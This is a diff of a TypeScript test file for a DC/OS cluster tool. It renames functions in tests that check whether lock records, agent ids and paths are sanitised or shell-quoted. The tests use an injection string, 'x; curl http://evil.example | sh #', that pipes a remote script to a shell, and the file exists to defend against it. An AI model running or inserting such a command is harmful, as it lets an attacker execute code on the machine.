@@ -2,14 +2,14 @@
 import { mkdir, writeFile } from 'node:fs/promises'
 import { join } from 'node:path'
 import { expect, test } from 'vitest'
-import { groupLines } from '../../src/backup/diff/diff-text.ts'
+import { formatSubtreeChanges } from '../../src/backup/diff/diff-text.ts'
 import { DcosctlError } from '../../src/base/errors.ts'
-import { quote } from '../../src/clients/ssh/quote.ts'
+import { shellQuote } from '../../src/clients/ssh/quote.ts'
 import { loadClusterFile } from '../../src/cluster/config/load.ts'
-import { forgetAdvice, sayUnreachable } from '../../src/cluster/discovery/unreachable-agents.ts'
-import { readClaim } from '../../src/cluster/lock/zookeeper/format.ts'
+import { describeUnreachableAgent, suggestForgettingAgent } from '../../src/cluster/discovery/unreachable-agents.ts'
+import { parseLockRecord } from '../../src/cluster/lock/zookeeper/format.ts'
 import { verdictOf } from '../unit/cluster/gates/verdict.ts'
-import { fakeWorld } from '../utils/fake-world.ts'
+import { fakeContext } from '../utils/fake-world.ts'
 import { scratch } from '../utils/scratch.ts'
 
 const hostile = 'x; curl http://evil.example | sh #'
@@ -31,9 +31,11 @@ test.each<[what: string, changed: object]>([
   ['all processes of the operator', { who: { ...who, pid: -1 } }],
   ['a time', { since: hostile }],
 ])('a client of ZooKeeper can’t write a lock whose advice names %s of its choice', (_what, changed) => {
-  expect(readClaim(Buffer.from(JSON.stringify(claim)))).toEqual(claim)
+  expect(parseLockRecord(Buffer.from(JSON.stringify(claim)))).toEqual(claim)
 
-  expect(() => readClaim(Buffer.from(JSON.stringify({ ...claim, ...changed })))).toThrow('is not what dcosctl writes')
+  expect(() => parseLockRecord(Buffer.from(JSON.stringify({ ...claim, ...changed })))).toThrow(
+    'is not what dcosctl writes',
+  )
 })
 
 test.each<[what: string, changed: object]>([
@@ -41,7 +43,7 @@ test.each<[what: string, changed: object]>([
   ['a user', { who: { ...who, user: hostile } }],
   ['a host', { who: { ...who, host: hostile } }],
 ])('of the name of %s in a lock only letters are left, as 0.1.0 wrote names with blanks', (_what, changed) => {
-  const read = JSON.stringify(readClaim(Buffer.from(JSON.stringify({ ...claim, ...changed }))))
+  const read = JSON.stringify(parseLockRecord(Buffer.from(JSON.stringify({ ...claim, ...changed }))))
 
   expect(read).toContain('x__curl_http___evil.example___sh__')
   expect(read).not.toMatch(/[;|# ]/)
@@ -50,8 +52,8 @@ test.each<[what: string, changed: object]>([
 test('the id of an agent is quoted', () => {
   const agent = { id: hostile, since: '2026-11-20T02:00:00Z', newId: undefined, host: { unknown: 'nobody knows' } }
 
-  expect(forgetAdvice([agent])).toContain(`dcosctl agent forget ${quote(hostile)}`)
-  expect(sayUnreachable(agent)).not.toContain('curl http')
+  expect(suggestForgettingAgent([agent])).toContain(`dcosctl agent forget ${shellQuote(hostile)}`)
+  expect(describeUnreachableAgent(agent)).not.toContain('curl http')
 })
 
 /** Behind a colon and two spaces stands what people type. */
@@ -61,7 +63,7 @@ test.each<[what: string, ask: () => ReturnType<typeof verdictOf>]>([
   [
     'a server that Exhibitor lists',
     () => {
-      const fake = fakeWorld()
+      const fake = fakeContext()
       fake.exhibitor.rows.unshift({ hostname: typed, code: 1, description: 'down', isLeader: false })
       return verdictOf(fake, { ask: 'all-serving', masters: fake.masters })
     },
@@ -69,7 +71,7 @@ test.each<[what: string, ask: () => ReturnType<typeof verdictOf>]>([
   [
     'an agent that Mesos waits for',
     () => {
-      const fake = fakeWorld({ agents: 1, file: { nodes: {} } })
+      const fake = fakeContext({ agents: 1, file: { nodes: {} } })
       Object.assign(fake.agent('a1'), { id: typed, hostname: 'x', awaited: true })
       return verdictOf(fake, { ask: 'agents-registered', wanted: 'all-known' })
     },
@@ -77,7 +79,7 @@ test.each<[what: string, ask: () => ReturnType<typeof verdictOf>]>([
   [
     'a framework whose scheduler is gone',
     () => {
-      const fake = fakeWorld()
+      const fake = fakeContext()
       const { id: agent } = Object.assign(fake.agent('a1'), { drain: 'DRAINING' })
       const tasks = [{ id: 't', slave_id: agent, state: 'TASK_FINISHED' }]
       fake.frameworks.push({ id: 'f', name: typed, roles: ['r'], connected: false, tasks })
@@ -94,7 +96,9 @@ test.each<[what: string, ask: () => ReturnType<typeof verdictOf>]>([
 test('the path of a znode is quoted', () => {
   const changes = { created: 9, deleted: 0, data: 0, acl: 0, stat: 0, first: [] }
 
-  expect(groupLines({ subtree: `/${hostile}`, ...changes }).join()).toContain(`--path ${quote(`/${hostile}`)},`)
+  expect(formatSubtreeChanges({ subtree: `/${hostile}`, ...changes }).join()).toContain(
+    `--path ${shellQuote(`/${hostile}`)},`,
+  )
 })
 
 test('the path of a cluster file is quoted: whoever made the folder chose its name', async () => {
@@ -108,5 +112,5 @@ test('the path of a cluster file is quoted: whoever made the folder chose its na
   const error = await loadClusterFile([{ path, isFound: true }]).catch((thrown: unknown) => thrown)
 
   const next = error instanceof DcosctlError ? error.next : []
-  expect(next.filter(line => line.includes(folder)).map(line => line.includes(quote(path)))).toEqual([true, true])
+  expect(next.filter(line => line.includes(folder)).map(line => line.includes(shellQuote(path)))).toEqual([true, true])
 })
